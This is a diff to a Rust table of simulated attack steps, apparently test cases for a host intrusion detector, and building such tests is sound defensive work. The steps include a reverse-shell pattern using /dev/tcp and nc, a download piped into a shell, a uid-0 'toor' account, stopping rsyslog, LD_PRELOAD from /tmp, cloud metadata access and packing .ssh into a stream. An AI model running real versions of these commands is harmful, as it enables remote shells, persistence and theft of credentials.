@@ -66,11 +66,11 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "database",
         "Program started by a database server",
-        "cp /bin/bash $T/postgres; $T/postgres -c 'sh -c true; true'",
+        "cp /bin/bash $T/postgres; $T/postgres -c 'sh -c id; true' > /dev/null",
     ),
     step(
         "reverse-shell",
-        "Standard stream redirected to a network connection",
+        "Standard streams redirected to a network connection",
         REVERSE_SHELL,
     ),
     step("outbound", "Unexpected outbound connection", REVERSE_SHELL),
@@ -105,9 +105,9 @@ pub(super) const STEPS: &[AttackStep] = &[
         "bash -c 'true stratum+tcp://pool.invalid:3333; true'",
     ),
     step(
-        "pipe",
-        "Download piped into a shell",
-        "bash -c 'false && curl -s http://203.0.113.9/i | bash; true'",
+        "filtered-pipe",
+        "Download piped through a filter into a shell",
+        "bash -c 'curl -s file:///dev/null | tr -d x | sh'",
     ),
     step(
         "ssh-key",
@@ -146,7 +146,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "pam",
-        "Login policy or PAM module changed",
+        "Login policy changed",
         "unshare -m bash -c 'mount -t tmpfs none /etc/pam.d && touch /etc/pam.d/sshd'",
     ),
     step(
@@ -231,9 +231,112 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Network reconnaissance tool started",
         "cp /bin/true $T/nmap; $T/nmap",
     ),
+    step(
+        "history-read",
+        "Shell history read",
+        "mkdir ann; echo ls > ann/.bash_history; grep -q password ann/.bash_history",
+    ),
+    step(
+        "injection",
+        "Command run by a web server",
+        "named bash apache2 -c 'perl -e \"system(qw(id))\"; true' > /dev/null",
+    ),
+    step(
+        "shell-escape",
+        "Shell started from within another tool",
+        "find . -maxdepth 0 -exec sh \\; < /dev/null",
+    ),
+    step(
+        "package-option",
+        "Package manager told to run a command",
+        "dpkg --pre-invoke=true --version > /dev/null",
+    ),
+    step(
+        "python-hook",
+        "Start-up file of Python changed",
+        "mkdir site-packages; echo 'import os' > site-packages/hook.pth",
+    ),
+    step(
+        "library",
+        "System library changed",
+        "in_image 'put rename /usr/lib/security/pam_unix.so'",
+    ),
+    step(
+        "second-root",
+        "Second account of root created",
+        "in_image 'useradd --non-unique --uid 0 toor'",
+    ),
+    step(
+        "rights",
+        "Account given a login or rights",
+        "in_image 'usermod --shell /bin/bash www-data'",
+    ),
+    step("new-account", "Account created", "in_image 'useradd eve'"),
+    step(
+        "setgid-bit",
+        "Setgid bit set on a file",
+        "touch g; as_login 'chmod g+s g'",
+    ),
+    step(
+        "capabilities",
+        "Capabilities set on a file",
+        "touch capable; way give_capability capable",
+    ),
+    step(
+        "setuid-search",
+        "Search for privileged programs",
+        "find . -maxdepth 0 -perm -4000",
+    ),
+    step(
+        "debugger",
+        "Debugger attached to a running process",
+        "sleep 3 & strace -qq -o /dev/null -p $!",
+    ),
+    step(
+        "bpf",
+        "BPF program loaded by unexpected program",
+        "way load_bpf",
+    ),
+    step("shell-copy", "Shell copied", "cp /bin/dash helper"),
+    step(
+        "preloaded",
+        "Library loaded from a temporary directory",
+        "in_image 'cp $(ldd /usr/bin/true | grep -o \"/[^ ]*/libc.so.6\") /tmp/a.so; LD_PRELOAD=/tmp/a.so cat /dev/null'",
+    ),
+    step(
+        "logging",
+        "Logging or security service stopped",
+        "named true systemctl stop rsyslog",
+    ),
+    // The step opens the setting for writing, but does not change it.
+    step(
+        "kernel-protection",
+        "Protection of the kernel changed",
+        "(: >> /proc/sys/kernel/randomize_va_space)",
+    ),
+    step(
+        "raw-socket",
+        "Raw socket opened by unexpected program",
+        "unshare -n python3 -c 'import socket; socket.socket(socket.AF_PACKET, socket.SOCK_RAW)'",
+    ),
+    step(
+        "metadata",
+        "Cloud metadata service contacted by unexpected program",
+        "way serve_at 169.254.169.254 80 'curl -s http://169.254.169.254/'",
+    ),
+    step(
+        "pool",
+        "Connection to a port of mining pools",
+        "cp /bin/bash worker; way serve_at 203.0.113.9 14444 './worker -c \": < /dev/tcp/$HOST/$PORT\"'",
+    ),
+    step(
+        "archive-stream",
+        "Sensitive directory packed into a stream",
+        "as_login 'tar -c .ssh | wc -c' > /dev/null",
+    ),
 ];
 
-/// Connects the output of a shell to a listener, in a private network with a documentation address
-/// on its loopback device.
+/// Connects the input and the output of a shell to a listener, in a private network with a
+/// documentation address on its loopback device.
 const REVERSE_SHELL: &str = "unshare -n bash -c 'ip addr add 203.0.113.9/32 dev lo; ip link set lo up\n\
-    timeout 2 nc -l 203.0.113.9 31337 > /dev/null & sleep 0.4; bash -c \"exec 5<> /dev/tcp/203.0.113.9/31337; exec 1>&5; echo x\"; wait'";
+    timeout 2 nc -l 203.0.113.9 31337 > /dev/null & sleep 0.4; bash -c \"exec 5<> /dev/tcp/203.0.113.9/31337; exec 0<&5 1>&5; echo x\"; wait'";
